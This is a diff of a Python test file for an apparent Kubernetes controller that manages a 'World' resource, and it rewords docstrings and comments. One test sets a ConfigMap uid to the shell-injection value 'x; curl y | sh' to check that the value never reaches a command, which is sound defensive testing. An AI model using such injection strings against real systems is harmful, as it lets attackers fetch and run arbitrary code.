@@ -1,4 +1,4 @@
-"""A World that is deleted, restored or orphaned loses nothing, and goes on when somebody asks for it."""
+"""Tests that the keys and data of a deleted World are kept, and that a new World adopts them on request."""
 
 import shlex
 from typing import Any
@@ -20,7 +20,7 @@ def kinds(harness: Harness) -> set[str]:
 
 
 def data(harness: Harness) -> dict[str, Any]:
-    """Returns what cannot be made again: the genesis, and all keys."""
+    """Return the data that cannot be recreated: the genesis and all Secrets."""
     found = {name: harness.kube.read("Secret", name)["data"] for name in harness.kube.names("Secret")}
     return {**found, "genesis": harness.kube.read("ConfigMap", "aurora-genesis")["binaryData"]}
 
@@ -35,7 +35,7 @@ async def delete(harness: Harness) -> None:
 
 
 def orphan(harness: Harness) -> None:
-    """Does what ``kubectl delete --cascade=orphan`` does."""
+    """Delete the World as ``kubectl delete --cascade=orphan`` does."""
     uid = harness.kube.read("World", "aurora")["metadata"]["uid"]
     for obj in harness.kube.objects.values():
         references = obj["metadata"].get("ownerReferences") or []
@@ -45,7 +45,7 @@ def orphan(harness: Harness) -> None:
 
 
 def do_as_told(harness: Harness) -> None:
-    """Types the command that the condition gives, as it stands."""
+    """Apply the ``kubectl annotate`` command that the Ready condition suggests."""
     command = harness.message("World", "aurora", "Ready").partition(": kubectl ")[2]
     flag, namespace, verb, overwrite, world, wish = shlex.split(command, comments=True)
     assert [flag, namespace, verb, overwrite, world] == ["-n", "default", "annotate", "--overwrite", "aw/aurora"]
@@ -74,7 +74,7 @@ async def test_somebody_elses_object_in_the_place_of_the_genesis_is_named_and_no
 
 
 async def test_a_uid_that_is_none_comes_into_no_command() -> None:
-    """Whoever may write ConfigMaps can write it."""
+    """Anyone who can write ConfigMaps controls this uid."""
     harness = Harness()
     config = genesis_config_map(Metadata(name="aurora", namespace="default", uid="x; curl y | sh"), b"")
     harness.kube.put({**config, "metadata": {**config["metadata"], "name": "notes"}})
@@ -239,7 +239,7 @@ async def test_what_a_person_orphans_stays_whatever_the_policy_says() -> None:
     before = data(harness)
     world = harness.kube.read("World", "aurora")
     orphan(harness)
-    # The API server's last word of an object has the finalizer whose removal has deleted it.
+    # In the DELETED event, the object still has the finalizer whose removal completed the deletion.
     world["metadata"]["finalizers"] = ["orphan"]
     Controller(harness.context).on_event("World", "DELETED", world)
     await harness.once()
